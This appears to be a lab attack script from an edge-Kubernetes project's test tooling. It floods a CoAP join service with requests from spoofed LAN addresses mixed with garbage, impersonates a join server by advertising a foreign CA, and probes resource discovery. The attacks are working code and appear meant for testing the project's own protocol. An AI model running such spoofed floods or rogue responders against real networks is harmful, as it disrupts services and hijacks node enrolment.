"""The programs that an attacker runs on a lab machine, as `lan_attacker.py COMMAND ARGUMENT...`."""

import asyncio
import contextlib
import json
import random
import socket
import sys
import time

import aiocoap

from edgekube.host.board.interfaces import lan_interfaces
from edgekube.lib import pki
from edgekube.protocol.coap import protocol
from edgekube.protocol.coap.responder import JoinResponder


def flood(server, count, sources):
    """Send valid join requests with different keys from forged LAN addresses, mixed with garbage."""
    sockets = [socket.socket(type=socket.SOCK_DGRAM) for _ in range(int(sources))]
    for number, sock in enumerate(sockets):
        sock.setsockopt(socket.IPPROTO_IP, socket.IP_TRANSPARENT, 1)
        sock.bind((f"{server.rpartition('.')[0]}.{40 + number}", 0))
    for number in range(int(count)):
        subject = pki.Subject(name=f"system:node:x{number}", organizations=("system:nodes",))
        body = json.dumps({"csr": pki.request(pki.new_key(), subject).decode()}).encode()
        message = aiocoap.Message(code=aiocoap.POST, uri_path=protocol.JOIN_PATH, payload=body)
        message.mtype = aiocoap.NON
        message.mid = number
        sock = sockets[number % len(sockets)]
        datagram = message.encode()
        sock.sendto(datagram, (server, protocol.PORT))
        if number % 10 == 0:
            sock.sendto(datagram[: random.randrange(30)] + random.randbytes(20), (server, protocol.PORT))
            time.sleep(0.01)


def impersonate(authority, url):
    """Impersonate a server by advertising another cluster's CA, and print the requests that arrive."""

    async def record_request(body, _address):
        print(body.decode(), flush=True)
        return 201, b'{"type":"pending","nonce":"00","message":"trust me"}'

    async def run():
        responder = JoinResponder(lambda: protocol.ServerOffer("lab", authority, url), record_request)
        responder.set_interfaces(lan_interfaces())
        await responder.run()

    asyncio.run(run())


def discover(server):
    """Print a server's CoAP resource links with aiocoap's client, or nothing if it does not respond."""

    async def run():
        context = await aiocoap.Context.create_client_context()
        request = aiocoap.Message(code=aiocoap.GET, uri=f"coap://{server}/.well-known/core")
        with contextlib.suppress(TimeoutError):
            print((await asyncio.wait_for(context.request(request).response, 4)).payload.decode())

    asyncio.run(run())


if __name__ == "__main__":
    {"flood": flood, "impersonate": impersonate, "discover": discover}[sys.argv[1]](*sys.argv[2:])
